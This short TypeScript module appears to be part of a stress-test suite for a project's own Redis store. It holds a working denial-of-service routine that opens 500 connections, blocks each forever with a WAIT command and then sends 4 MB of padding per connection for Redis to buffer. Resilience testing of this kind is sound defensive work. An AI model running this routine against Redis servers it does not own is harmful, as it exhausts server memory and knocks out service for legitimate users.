import { REDIS_PORT } from '../../../src/store/client/constants.ts'
import { type AttackSockets, type AttackTarget, encodeCommand } from './sockets.ts'

const CONNECTIONS = 500
const PADDING = 'x'.repeat(4 << 20)

/**
 * 500 connections block forever in WAIT, which no Redis timeout ends. Each then sends 4 MB that Redis must
 * buffer.
 */
export function runBlockedWait(sockets: AttackSockets, { servers }: AttackTarget): Promise<void> {
  const [host = ''] = servers
  return sockets.hold([{ host, port: REDIS_PORT }], CONNECTIONS, true, (socket) => {
    socket.write(encodeCommand('WAIT', '9', '0'))
    socket.write(PADDING)
  })
}
